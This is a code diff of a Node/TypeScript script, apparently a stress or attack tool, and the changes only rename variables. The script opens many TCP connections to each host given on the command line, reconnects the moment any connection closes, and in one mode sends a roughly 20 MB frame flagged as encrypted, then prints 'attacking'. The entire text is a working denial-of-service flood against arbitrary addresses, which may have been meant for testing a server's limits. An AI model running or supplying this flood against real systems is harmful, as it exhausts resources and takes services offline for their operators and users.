@@ -10,20 +10,20 @@ import { connect, type Socket } from 'node:net'
 const FRAME_BYTES = Math.floor(19.9 * 2 ** 20)
 const ENCRYPTED = 10
 
-const [what = '', count = '', port = '', ...addresses] = process.argv.slice(2)
+const [mode = '', count = '', port = '', ...addresses] = process.argv.slice(2)
 const frame = Buffer.alloc(5 + FRAME_BYTES, 0x55)
 frame[0] = ENCRYPTED
 frame.writeUInt32BE(FRAME_BYTES, 1)
 frame[5] = 1 // Encryption version.
 
-function open(host: string): Socket {
+function openConnection(host: string): Socket {
   const socket = connect({ host, port: Number(port) })
   socket.on('error', () => {}) // The peer closed the connection. A 'close' event follows.
-  socket.on('close', () => setImmediate(open, host))
+  socket.on('close', () => setImmediate(openConnection, host))
   socket.resume()
-  if (what === 'frames') socket.write(frame)
+  if (mode === 'frames') socket.write(frame)
   return socket
 }
 
-for (const host of addresses) for (let opened = 0; opened < Number(count); opened++) open(host)
+for (const host of addresses) for (let opened = 0; opened < Number(count); opened++) openConnection(host)
 process.stdout.write('attacking\n')
